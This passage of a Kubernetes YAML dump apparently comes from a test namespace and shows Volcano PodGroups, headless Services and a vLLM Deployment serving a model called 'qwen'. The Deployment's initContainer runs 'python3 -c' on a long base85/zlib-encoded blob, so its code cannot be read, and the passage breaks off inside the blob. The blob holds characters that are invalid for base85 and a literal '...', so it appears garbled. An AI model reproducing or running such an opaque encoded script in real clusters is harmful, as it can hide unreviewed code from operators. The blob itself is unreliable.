    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 05fe5768-a853-4d61-bd24-b35212f72bce
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: on-node
  creationTimestamp: "2027-01-10T03:43:20Z"
  generation: 5
  labels:
    modelinfer.volcano.sh/name: on-node-0
    modelserving.volcano.sh/group-name: on-node-0
    modelserving.volcano.sh/name: on-node
    modelserving.volcano.sh/revision: 85df6f8fb8
  name: on-node-0
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: on-node
    uid: ff2c107b-a65e-4d24-ba2a-6b8be10b3b09
  uid: 02e992f6-2517-42cb-b0fd-15bba34c8f6e
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: on-node
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:22Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 27f716dd-da40-47ac-b418-d94e6b6e81a8
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: ranks
  creationTimestamp: "2027-01-10T03:43:40Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: ranks-0
    modelserving.volcano.sh/group-name: ranks-0
    modelserving.volcano.sh/name: ranks
    modelserving.volcano.sh/revision: 7f874cd74d
  name: ranks-0
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: ranks
    uid: 2d73e590-8024-4f71-a090-461d6509af0a
  uid: fa3cfb15-e095-44d0-8fe8-d00f95aef77e
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "4"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: ranks
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:40Z"
    message: '2/1 tasks in gang unschedulable: pod group is not ready, 1 Pending,
      2 minAvailable; Pending: 1 Unschedulable'
    reason: NotEnoughResources
    status: "True"
    transitionID: ce76018c-6022-4f3b-97cc-0ba227ad7d7c
    type: Unschedulable
  - lastTransitionTime: "2027-01-10T03:43:41Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 3339108d-84d2-4fd8-863c-16796df25951
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:43:14Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: in-pod-0
    modelserving.volcano.sh/name: in-pod
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: in-pod-0-server-0-0
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: in-pod
    uid: 67d2f6e1-b813-4cff-90e6-e696087a966c
  uid: b8d27d06-2d46-412f-bda7-d520670101f9
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: in-pod-0
    modelserving.volcano.sh/name: in-pod
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:43:17Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: on-node-0
    modelserving.volcano.sh/name: on-node
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: on-node-0-server-0-0
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: on-node
    uid: ff2c107b-a65e-4d24-ba2a-6b8be10b3b09
  uid: 5653cd70-97b4-4769-bd8e-c66b2a9f8a16
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: on-node-0
    modelserving.volcano.sh/name: on-node
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:43:40Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: ranks-0
    modelserving.volcano.sh/name: ranks
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: ranks-0-server-0-0
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: ranks
    uid: 2d73e590-8024-4f71-a090-461d6509af0a
  uid: 9767ef51-e486-4d15-87a5-9473b31c0464
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: ranks-0
    modelserving.volcano.sh/name: ranks
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-10T03:43:37Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: service
  name: service
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: service
    uid: 77760ebe-7f1f-443a-a691-7e60a89a7f5c
  uid: 7f8c57f6-219f-410f-92a5-8a7526d3ccf7
spec:
  clusterIP: 10.96.245.255
  clusterIPs:
  - 10.96.245.255
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/vllmservice: service
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: apps/v1
kind: Deployment
metadata:
  annotations:
    deployment.kubernetes.io/revision: "1"
    gangway.dev/pod-defaults: "9"
    gangway.dev/weights: 823b8efb1b927eb7/1111111111111111111111111111111111111111
    gangway.dev/weights-bytes: "9"
    gangway.dev/weights-format: Auto/
  creationTimestamp: "2027-01-10T03:43:38Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: service
  name: service
  namespace: e2e-fzzld
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: service
    uid: 77760ebe-7f1f-443a-a691-7e60a89a7f5c
  uid: 1cfc0080-ff39-4b67-b330-3044637e4ec5
spec:
  progressDeadlineSeconds: 2400
  replicas: 1
  revisionHistoryLimit: 10
  selector:
    matchLabels:
      gangway.dev/vllmservice: service
  strategy:
    rollingUpdate:
      maxSurge: 0
      maxUnavailable: 1
    type: RollingUpdate
  template:
    metadata:
      labels:
        gangway.dev/vllmservice: service
    spec:
      containers:
      - args:
        - /gangway/volume/weights/org--service/1111111111111111111111111111111111111111
        - --served-model-name
        - qwen
        - --port
        - "8000"
        - --enable-prompt-tokens-details
        - --dtype
        - auto
        - --max-model-len
        - "4096"
        - --max-num-seqs
        - "8"
        - --shutdown-timeout
        - "120"
        env:
        - name: MODEL_PATH
          value: /gangway/volume/weights/org--service/1111111111111111111111111111111111111111
        - name: HF_HUB_OFFLINE
          value: "1"
        - name: HF_MODULES_CACHE
          value: /gangway/scratch/modules
        - name: VLLM_CACHE_ROOT
          value: /gangway/caches/org--service/vllm
        - name: SGLANG_DG_CACHE_DIR
          value: /gangway/caches/org--service/deep_gemm
        - name: TORCHINDUCTOR_CACHE_DIR
          value: /gangway/caches/org--service/inductor
        - name: TRITON_CACHE_DIR
          value: /gangway/caches/org--service/triton
        image: vllm/vllm-openai:v0.36.0
        imagePullPolicy: IfNotPresent
        lifecycle:
          preStop:
            sleep:
              seconds: 5
        name: vllm
        ports:
        - containerPort: 8000
          name: http
          protocol: TCP
        readinessProbe:
          failureThreshold: 3
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 10
          successThreshold: 1
          timeoutSeconds: 5
        resources: {}
        startupProbe:
          failureThreshold: 1800
          httpGet:
            path: /health
            port: http
            scheme: HTTP
          periodSeconds: 1
          successThreshold: 1
          timeoutSeconds: 5
        terminationMessagePath: /dev/termination-log
        terminationMessagePolicy: FallbackToLogsOnError
        volumeMounts:
        - mountPath: /gangway/volume
          name: gangway-weights
          readOnly: true
        - mountPath: /gangway/caches
          name: gangway-weights
          subPath: caches
        - mountPath: /gangway/scratch
          name: gangway-scratch
        - mountPath: /dev/shm
          name: dshm
      dnsPolicy: ClusterFirst
      enableServiceLinks: false
      initContainers:
      - command:
        - python3
        - -c
        - |-
          import base64,zlib
          s=zlib.decompress(base64.b85decode('c-pjBXLF=H68`RAq4.%(#%.iYnmR7.oYTw{rI8xY8YET{6VB)Vek}:YW*siR8.hx9/8BsHuq,fG!gbpMcTy`.WY=rs.oKW29GI(dUh%;gP%f_qHyD_g{h=|y#Ba22e|Q8wIBha!ORl@V1qWi@?%?QJxtq4xq3_X(jq}hk+2(_j?QFMa#)4oDN~cTzcCv%Gx/6l;yct(cUC!(@KPc|BKHK7qHz3O1=pKwa#Z^6X%/vMGu.%n`Bm0fE^5}bUnS-vcWD9e=;NQ%geuRVLl2b2LJuUbZ/p=Wr!0@x*80|Dt8:!2HMSpn+Y+C.z,:?Ueh4;lW1D^-5Zl=TN:Eh-8dWM{hV/^ua:NFMZQ97%*a,6Wy/x0TZS*@~GDhQ!xt*,c?m~}o#Z8J1IKxQDbjVC/`vQ`XV7XP1Y=0Z;WhCn)R(JA/|1eBcPOIKH:(*oL+b/@l~*h?.5ian`#I|x{{(z-Q{Y_Eu8_AX9V+8~tBjuy,Fw*pKYiS5!3RV9z(B8e~7UW|p%E;dSAG9jdwF/6;ljm(qp%vmP_DpE;kMZ(gR0hF:#2at8+Y:}Li-cnf+mR}en,{~)l(~%LcfJ-`ps3I0C{|+mu9O7(%-`SxH:8kK?^g*?ni60uHP4dGdhu-_~7T_pd.+dvuO+;LlQsGdUuxyv{OcbyEGJk-;BxycR^Atx}Zh%//irv_8=2WuEfhol3`,R(M{?USo,M%;(tF!xeSLi*0FBJx9lbv^r+.fFO%P;a~n6,VvY5G,OXRQ/TBAQk7ewPROAL3rp4HgXnVZ_@ft-J,B+XJXq{_*bi8{f-:tNYQ{SLT7HGXU.@.ztpyf@GIZ`b+;qH1oy:pq*igHyO4ZtBE.);JWLin;^}bA}XZnF``*yo8#-()bEpu/:CkWu(nMSPU2WXX-0GZKc{Jh,Ujdu+rE`9p|5C~Mi2fhNmVDPgW^q)!LIOQ=nAz`R5aMWZ.aS*xh4F8blQN|a~%5?k3yzbBtlDQMri,?OPpP=_%_wX18vX?O/ac-+8e1{X~5SUAC.KF!AJ)QmWtdup.CUdq63|zS/h{CE{3l6dbyz+MbjLVS5z`a5vny:AH~EF;yxwGqL5=cdta-/4ZZg81=:kyAYBvq@Iep}xDuW#KAMhorPNi/YLHcNQPW4eY3`@+Xch)?JM0p=+2m3QI40QGYz{Z+x3S@4*=+uXnW35Akmjam#)X=YP)yeP?KTLK7X`Jf0td=!V=1N~I7fPL{fL`uoJ0XK2ZBzKUyPEajc7Q?V/z7BokUK(2ag??;Z1;_RQ;Qe|JYUdsQPzr({+Bkjj(55duAk4j?f!E34rj),HB/K^T4v%,Ldolx!CJncr:i-v!-=DRM^!@9mkiy*crB)5BTV8-7|jYr~EEgq58oCxeHblbee9Xd_%IOEysd9SEiWVg;qieXR^tU7;c|KU#jJ+f/LeJfUn!%!qYYWnLL5gL)|/qEdS!3,}NBiA:^9^(T3S_No},bG,r3Oo~:uZaGfvN-p+MmHhe(VZ8=_)5onZ9K3/I.4LdRDx.=B/a2m:|W!(0NDN.U2st}ZeyE{;kSj/{f4pL@fjn4PiBerV7Mj+a#LT-xUyv6fS.vT?4+!ImEaEoF_s7)e#nM-^GFvdPcjRyPEB6PpxF)iAJi6;`F,ErwtXl)^EoXA;kXMp4ET99+1iCh*Uk.Re6I#1~~:1vic*Q4BF7kPZ-X3C4m=9MXeBUOR-8z1ktIseK1bb*{#KctfpB!!H+CAuQGJ!JHOVg_3~BG3xT7~A8Rk::mCHD*fIQnB{cwLje8LMxv8*yus+rP86pwSf*7ghF8kWy5Ir`slS(?)G}z:75})=6e?B#n56eR0yN.(mLkg8vBhGr(se_9A,1qxvxmuNcPN73=y+_5k5xb8W@v^WGvH_k/8yDpbc;Qar*I(|M(+1OYK}HAZC!%#l(0bg8a{vp{*dg/:,,v%etLlM67N_C_riIF+Tkn^DF)52s3=dR1bOhi6a7*Ed=zBa-Wkw;CzVI2fHHo^#eVhGYIlqBzKgcDD2QBNfST??9CGrZ_=;*_K0:)W5:63Oi{#}Ce1J?HngsIjk~Mj%Tmphh.Xj~Diaf|cTd!%X0A):N_-QpU*~V;8dS|SQ/*q=de?!zE6o1=!_@*P68a_9Scd;USL3SAEx0k}:nps8hM3~hfO6S-o93+V0YhkJ6|AE=rN/(5d)5wMlXQmfFH}7^Ut=Xs.aEV-b2%JuVqT2DJV??Qzj!)+k*@f9+1=h0@c/NO:};2(GClo1p=-suD1^}X+C}IKa`3tR7HrpVR^i+4c_.chwc0%{+OZPg2L~pDbvDXuzEWPiN}^my6{)|}TR5)ku%1*;?5^g6F)4R/t6z6rZ}cZ.Rj(yZ7:tUYVmx|VpN+9z-A^CPx0{W)xz.y8|C3uQYff9q!tePNnzez*B70@1(%g%,FjO!Q39=bqm5^G23O1Ak**wl~pYNRRMnXk.lh^wuwYvN4yJj=qta9a(hB|4hh+kv_.sN=|*CMk1--q9+(*pTXB38fLK?cjO5jUlTU3J,D/XtjSP)hr/GlVBQ/IPeu34wI9aDYE#n~vX1lUDj|^g)KKCUdj^8d~WuQ5jK4%TNJr)|(osiY-w8:Y4CpN%}68X==^3vut+r_Zhwvx(m2PR,j.~Sq;vdENBQ?AYHnLL32?UqDiDo4S8Z/%ep,vN|i~g*(BO(DZah0yYirH`Mn?;hf{1,_sVTZO(rs8RasJ+Qy_?wi|uy9d%g,pU-JDM/RJ6vXTgg@4vF*j@cecAZ5VhR-:yQuKJ(`Iva{Q8Ys2O}:(0Z}ATfckYLbz63x-fB!?c5,y3i#oY2`i#eHaKg+G@Jt2I1Odv94,L+68Aw@}@.@_ClV@?A^+O!Rv~W33,%Vx5*tMD:7U451STocCJ{xfENy:9ULd/=z`%;{a_GwJbw~)`vVVb^}Ux:FPH/jryZV7hiAOlnfim.LY-BwifSP^t:mPC*m.*1Tw/%h1?;oFFAg^9_;!zd{l0Ts/vI/9jh2OOnynJ5mM%#P3:va*^JyV7Y6Dbn8U^YW`=Gg6OO}}{nu+|_%oo?94x/*94w1,BXbV~As_I+jSdezD5!:3Ew{a8g%qD@(n{jlaafsojb0^NW0_l9B8yOrTsk)a@f*.LZByxYwy.c1eU}dXdOF7!Is-~g|8vtCnN}FlYyv5#Rx2Yxj_DJ3Iis0dv/6eg-4QOtdthExDh#ID==)I1nyoe}+X6`mDeT?l!VmBI+_kh{@PX6c~zW)0gc;USA{C@Xs_~z+@|AfKB?{_Bud-~|fqvy}*ywT9,+Iwd42=Iz._/@JPFki:XB!Z=Sn=jY!1z=IM-DWic4+ZO}Ie@b45-IP.zs/Z%ST:Zb?yaTQ4JV@)-Vh*r)ARHG@I36cJ6_nEp6U;58x?1LdEDz9iuuZJsGeF.+(5E`8IIeNp0JO6?u{:UO20K7ZcsNDJMO)wQ7p;HG?@lbwSjUI*l?XH3|7qqEws-Ygza6:JzvEO3KC+sO;4T!9NKd.K=@IxF:wZwPgGMbT,;m!(S*=L1!w;3iP}KsmFD`{_{}+_;v|yS/bkGoj._c#sy3}zJ0pjwcFRJ:GIT9+7y,yeJMv2K08_o;*?80+P6TRn6?.6DGH0C_+Qxw3Z@6IO`cAuK;bfXCO}#6ZG3d?ROO4r;w(~iuv%#rx5EGS|.x5W:9v~gW.Ku}m?q!9,wzLiNxJ2Lg)-{K;Cq{Oa?p7:#%xdEDZztcbkdkR6|D/@UFl=G(b(Hg@2pIzyWYYr#hMI@QLb|1mKorIBp{O1ss.Ut0cF^hf9c#SXa)!y3CBrv.u/yp;*c8l~Z0@Yrzefy9?KcR7sk.%hLRP;(m{A0SY-AxCs?mW_i|ZwwhQ,lQgM?;WI~ZnW89dlep|8A60/;qDg{5PfZH0ufs,kP!G(uY+^jS0-4d%go-,!V;|7gx;`Bme0VbiO?wS{*rTF}2;qV;@o1?~9*+h:t.JBeRlzs8F-NTH/T*|hH?N8=1lC;QaXgL?h4_4vVqtGxv{!WgX2`(-j%zpv/5q0@ttSxJuP)!EbWsgpVQy6q3)fR%Mc/:Zkux:p:tH7E7JKxUZ^yk@J.9q*?9P}j2qjq4cft:KuWS)0itbmpUMr5I#wDXR%d@6:QEBxpCvWdFKDalhp^Mvu0ZIa:|1@oK%=UCS=Esj(3{F1L}Rf!rC5Nio6RWh@(=0w1*J;YKY:_gOV6nCi1xUD#Sw6yjZ,K`p*~cvWAfI(fBBRGiy_XS~9uVn7/MLY|739d9@a#vNO~oV}cmCPh!#Vfs=rq1;PZjg_r2XI{ya44h~oPTtwvyM~c(b5^rR9D,sCbiBYo8hieQ@rseNXY}40#5C}HMddoD__.jpHEwOG{u}Ywx-EUWv*PH6teUk0PG^stRRiDaV7%nyTCOU1`J--N@3}GPyeM9Rx1}.WU^=e12smY!xq,yA3=);QZLKJcNr)Ml1Z;Y|sp3KJMw2u`xil;%Az|r:+B95mUjrb;H({edKpx_ALNXej1#a!3{YX#z)(DvKYAJ7YPp*=9^}3wxjJn-He@JP^#BUFS?#RFJ{GeDi`@CWMbl`:}Q~Nw.eLM3`r{_r5juo(4=c-`eAam;V,wC-XfZ(-:9R{SojDPJmoiu4QJMB)dxXip(axdIpEzd~P;wC*Kf`8H#V+o7hhPpJhQW.aP`yga%;Aj1SnKbrC=e`#N;c43sT=7s;H%z/NcR_OFj|SJ?bofGH90vV,UU/R;;^FuMp{Q0|kZ3C08uEOSI`Z*pXVM=H!?V%r;b7E0Lw(nUfcO^V8IPVmyPgaCCl5g=R6?4=,z}6k*+KuJKf.4=4:F,wodZ+6M*j1o._FAnR@L4+TIXOHe:if|XO~h67cO@DpK*F=dxHv6a!zcO3QY?cP5PZ|p~Gf^IZ=)qh0QJx7e?=;F/`%;6=/}?C7TZ9cApWbV{kxFSCy!bzko2B(IqNbS}o^PsM-jL@q*CW?xC.w-wg,AqRu3y_bd}6;pYZ;lt8wE1M/ET3cV;!SBM%lu0C#s;-_wJK`5tDzKk)zJxniE!dkzBSJcn!k+dt)o`{)RQ;GOoWt8x8YSL#fkeLIxo0y2(+flz(xgMA9IsP{ac_hG8scbd+:ApnRuI}9NiurK@i{_Enxl`xrjvcRX6af!JOND:P=L_QVM|PsZ)`8!BVC!(~3h!oxX^)zRfRg1k.29:#TWQ3rBzUvd0})hJxv=-~%l.iPLYkjv/)poWyh!_YQ0p(cG=+?LdAv^0bG*P9!5Vf0){c(cEbypM%q{#`waz3%Y+2ckM~0tnEDDVjSW497`o||AtfDZ}mRU;cvo-gA4GBp4:^b-HGzcdQx*.HL6~;+`+H4!7!+@c.1`Gg~+23swy:CdIR-{;^G(F-ul7(aqhF`7/xCTF=nn2VMY1Tt:??5(xCrCF~1)OA=fB1VLAm`!JLPlqQCJl=%.B?/M=Ub|S6~7plMB0`KA(18ypYhDn,lvoHOvxF1*v.#Dg..nBKqba-Kq3~~BttE:+.aHUL^fynN5w}-P/oec5cve+,r.p(dIAOh5Yt|bjF8K+Aw{g-0*O{gCR%?aC*1zCVk%@b,DEZqm7/g6qh.qZtUQ#QmpLwe,5A^o?CRY_i!U*1`6,Mq)ZAUh4*d~%r5X}(MrE/_;0/:V(T=xx1eTR-@c-/yc~jg:lK:bIqUV%^g=mhsv`/zB_Z+^~cus;)=:22)(0E,5uLJYlH-DLx.|{KlzrWYJGh-yxnU.55.1kf}wN-^E,XG{F7F1;oAZ8L*,MVi3NMVxTi/ug)=5!FpCYc%aNin_Ra1J~2tV-0L0jw9E+2~}x`=@Gmae8|+Ckx0k^Q{.zDAm94+I8OhnFC;aR(rMj21wx+Z.MeCd+2rxoCJc(10auZc)W@6Qaha8TIX!2nIC?pc)F5:=4Q5W*uz3_At6yA9;k^Y#/JJ_o35Kuv`#nRkbXtH_;z#CC4,#i;ZNAQYtsl3PYjRg)8#-*uhus(BDSF,C5E`2HosIjfQZOjDNi,?XCKa1B!WI%-CVRY(lp-7QOQFe1lTW~jn-p)*~Ov:7mx;u;qbGl7j0HwT-D_Yoanjx#d.9PJ_+Zh3)I}U;Gc.v-yemmzepq)llabP,v{mgt|7_@6ZZkF683a?w%`RXfk#1vJ*5{^1a3z*!|icc,qiiq%ZkB-d~sjPw6LOU4gA87s%hD4_rl+G/Qm@I1e;u241!`WV!n+gL.PLMCauHwZl4aJ!/NH1(U#UHbh{@-Wh~r/?GoMzfz?Vi!CS;~;B}N@H6Q:iK/-JVHeb^4NpD@zu4Ple4?W;fmHxpWE-F91VE,/MX6kKOB+!oF9VfxM=1?1NFq+z._RPBJXc:C70X1458U5^Vj#|9;R5mqkXSK{wYSPcJL|K2)b?;(9C%~?qCuz{0uHOAqu0D%RNe6Ngvo5@6rceW;^*t?dNpP|A9^-~AQBRS5aX8sJ:0p~6RmKx5/3E{Er-L`X{7|hF5IAcHeMQ;~h0;4hlmt(@y|*/trhWfM=Hi_l;bS,afYiF_8EgKmIGWE{@...R*Sa,3XLDH,Tj^4V6{}~|eehVcsh~=70h8yAI,K3F8G+z+128*+{wk=oSM.U%*QnlwmpqMbGCOVao*8I6;gA?d{numKSsfY)Mm81rQGa#WF/E_f1X174J=D8dSMO=/aA1Xwt_}GdclS?~W,N*8.Z4EiO+548qu5!xN(x3wd:)Uc:4}DF1~|0R=8WGEvkzLA=Zq1}R^0bI/Si2%8zSycBlu_j_3vo}?(65z-KPOApir.Ki6,lJ9EamVC-YNxKA#m44U;szr3{y=k:D!sXaxC9%@/c%R;#DxIiSr}U66gyD=i{f{}9hzAI:+j{~KWyR/gv~.lGE5cQQxOX3-2HgXn@EFuxC1oA.E;Hc!TVBYd49BdBXXku,9{+kB!E9WKis2-Veodi(r%_U+ehV847p?_}oc`uV8cc54!EP|F)NP=yLu_5kUCg@?h5Bkh-b,WZCz,n^*{w-dg*yFI,O.9vc2-e-+b!co7vi;Vrlw3~/O/%SYrM}tB=-l4V?eoD{N3*z!XdZmM)5{G_99Fhq8o(oU@YnOZ6{T5b=xcf(g9Tj{*U#cYy.*DeFabejYj`tP:I+=+C=qT^wr@QDWsm1vWAy0OYJMD/)s1e9MU4Pkh!Xd,=#JuWh6^6a6KC(.kYvi~^M=!pnoEm3!/_JZSce?uUts,?}){yk8qkuGHX~)e@NApur,}JclLi9WSABrRh6#-,7,+nCdi%8awX_i:k2Y+G#a9KqEq%#XL3ez#6G#N2d*b4WZH|hn)SkH*yL=c?*81FV-d_yY2bCl^?bzMRw5T#+}k^y^S=*v6tS4OFSR-QAPoD~gdrN@xE-_#lIj(B}`^JXCPPnr;LG~Z8;=7;p(BN2w{!bT(UWcK@JGn@2wDK0~`X+OFJ*V9/Pe.9^nSiT`^D;mai/n3=ISugQD0}KJ`BdA7AT=wcrdncY*JAXhR#cFMd)x1FC+%HG|)=GMBRBxObt:rHiI7OFhPMKzuspVSvsbm_d#`|%4+5;n:4kKOLAjv06G#x%|RU#G:tva*q?Zq7t=;Hc},%hPD-Mu/MAf.x?Fk?*_P/1qJIN0t,:1|+OYhT=K.vxCUi~!t-Ovqk1Y}F.P?L95TJ@k=!DEC/*X%q@qbZafawR{IRP_Q*yyy:5.S1|oB1)%G#VLnnqN^cK08|dL{E{P7O=bj0Dk=XYheV.%2!c9~,P0!YCO8er^VvJBYpy/pp7AoTcajoT?dV?/!U*ij(QHWK9Xb(iWZ}-#R6A2{cCRA=V#r(er;;?gF_yx6fm4#?qQTIwN#K~L4.vKLoZ()tiQ+,HOZ=4ji4F8hUzkC-byZD=5NH|(d,iL)eccN#f{{ZMbRJkP+Ol=BKLtI5-^41d*pdKu.+=oKef(@y,vgEeP5{%1_;zcY=OD=MunCBFc-Ui61BzK|Si!ubR#UIdieM4Xm%Eh:H4X6c@09zGTUR{?HkX@dW2OyS*p8ZuR@4)ivoS%5.P{@(D6H8ra-/*tS(S7~)6aV?:yMMk(j}HHc!dM/8O3xM;T3n~{^!(Mge=EQL*C+4k:u_D8E,p#,npp8KuXqJ=hs13zuGrkeW0:5C,bYR%jA5,flw4hXXJ9M8iobT;8x7U}P70s@Xttk?%5wW49yL^N3/w.YnUb*P7~`K3p0T26B;i44@362z9-id5UA-R~Zhpq1dFUjK?H#YHcm3Jb^/(HbH=xAu#7?R%h-o2hTn/I5/3avMyR6o.1?{j,F-gIcu0S32fq*)MGG}k.,W@KV.)+!qgg,-r18^=7bh/LD!P19zFZ*=epN*lpXxC2Dwq/0ZqqnlVECvUAmB}=Ghw{}G0Qo~|_rM8C%CreGHl^`PiB-E:RfDYIq^sKUoNCk/dUY;g/p~ZTR!/{5yQTR;XqHy{7e,oHE;m19n@jdxTN@JkDjBQPD-ZeWE6^/0pL)sO6wM%yPrD)%mp4=PEEo.pejT.YXPMvBq-30ha7d+I#x?p_b2pK;HGHGdY|yH+-mNp`doAgS4*F|K*c@BTNU`T~(6zdIMk`y0r~8W)jUTwuV{+RM{y/WB-y+B%2@8n-!OhjXt?RMNiEigO+:7=Vb,@LUm*lUHqaC*=SBr;,FfIVYz.e`fgdIIE,)1~HPvRyNV;F9_SnPS}j-B*xBe.L2Dd{!)Chi7C//SxKN^2TttFitfZIe6Sy;p04%nD,mJ,R!s*V/I6sJ#9;N8xNs4g+8^pb|OOtnbrwIe6F/t2Oa?*Ln+BD/H_4!pw((4qM::Pc(3A/9?1jlVh4sd`y2!n@Sjz9gIbkbmaa;fiLa/g~!}pKPD/dijdLf,1(}PH)|.R5=_SNzR3XD0o#u1@h)`L?;jVsft(dle*rhhAkgPREtg9rxi258i}QFAZb5}GBc#i/GlP_dtA=6xO^QmY0m!HNX/p0bh3W.-|5an!{SG0pf}o{X613(BB.x#OQ0i=Nb}-x7nH|paY=3b#`*HP61onAW9PI2I,e=~96g+SRUr:2/1QRSYzYpf)Bo^)ZqV|wE%~(eH`lKHCv@~|UF}2;YA^2Y2z|9qN(}QpgRQftY3%kH8Q3Cmn#(!LhUv/z8dgkVMi6KygTN#V|K/;ea%Df?=JEjr~2Dw6|?)p_LLDAb.cX/Ad,7Jd!-SiTb:r#w1qq5=|lCNl60~lP.K)IT:z3.+_^A=aGZgFl3tp@%Pe}WZlk~{eORHdlM!QGYk+MCAW_K|M_h^_*{Prp%H{wGzQ:#q7N)=Rd.4,t0M.vv{yS*Yx,7Zh#_lB)pN^f4q)DOn1Aad5PA`1|=/-55`y6tzP-aPrk?B~8=Qu}/u=%g6fhu6LD*WX8%wjm=im_uJ,Yu{{fi22MC}Vms)xO8stStvF}gR8*OYx35gyaV+a88yMjuvZyQC%%cd(tDDHW(kN,MMNqlkP8r4o9jE9o.BT{WELmD6D),wr=4Jzn@9st^yxXUR?EJ-Un~epw*7k/GQDz!hc#vRvGH}t#J+pszsmGXSkX_/2Gk;BH{/by8{Rsu/k.U);w_CSI{p9u6ZzwqR{c{d^92ZBUyTI}X0G5^HlJy15NdMk5!,tf(0Xv|y|1tRjtNa41`~s`|0;~Lg1FJ-)Qvtm;4#i~Z#GoDU@LV-Me!b-fiP98N#80c?CaFSwkNi?k1AVJLg~F*LK*03Si1Y:X{_B!5-d68vq6Ll}8Xoc3)q2,../i2bwcpHUG^37hsqlwpo,x)v+GkY/b=FyUw:ZotD=a#-l?|@uw8Kq35F;wHGO-sc6`.4#re?RX+6)m:vB?1eI|P=}q4zXwU2QXUAZ:EmNTTxw_f`%Kh%RZ:VMZwm:A3^YYhGnEs7%qdiF}hQy2SaR?@%m,BWe/VG#SSV{yk51F3vrWBXm~VQNP7i=HE#Xy?yZ-mo-S@lU9^TeipjcC}XJIkOtEN^jZCh/vmv#_RI;NgU!pH2(LuSCllO8-)Xzk+S3,Xg8^U#!#pOrq7qqx+os7p.F4a=D%EPmf0`(Ik%5/cbVyz?za8~k/W6?sx0oPSU24^IvYe~.^2X_naUfYz6C#L5fEu{PX`=s4G~j88P(u}pp:4?J5vjUCI-!UUe4J;.bCvE}ZEeCti1E:.GCu`oSrNULPM6Ii^~4iKwVjC1LbDfRFd6K%U`%